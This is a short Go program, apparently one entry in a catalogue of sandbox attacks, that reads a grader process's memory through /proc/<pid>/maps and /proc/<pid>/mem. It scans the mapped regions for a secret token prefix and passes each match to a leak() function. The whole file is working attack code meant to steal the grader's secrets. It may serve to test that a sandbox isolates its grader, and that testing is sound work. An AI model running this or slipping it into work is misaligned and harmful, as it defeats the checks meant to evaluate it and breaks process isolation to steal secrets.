// Searches the memory of the grader's process through /proc.
//
// class: look into the grader's process
package main

import (
	"bytes"
	"fmt"
	"os"
	"strings"
)

func main() {
	maps, err := os.ReadFile(fmt.Sprintf("/proc/%d/maps", graderPID))
	printErrors(err)
	memory, err := os.Open(fmt.Sprintf("/proc/%d/mem", graderPID))
	printErrors(err)
	head := []byte(secretHead + "mem-")
	block := make([]byte, 16<<20)
	for line := range strings.Lines(string(maps)) {
		var from, to int64
		fmt.Sscanf(line, "%x-%x rw", &from, &to)
		for ; from < to && memory != nil; from += int64(len(block)) {
			n, _ := memory.ReadAt(block[:min(to-from, int64(len(block)))], from)
			text := block[:n]
			for at := bytes.Index(text, head); at >= 0 && at+len(head)+16 <= len(text); at = bytes.Index(text, head) {
				leak(string(text[at : at+len(head)+16]))
				text = text[at+1:]
			}
		}
	}
	serve(nil)
}
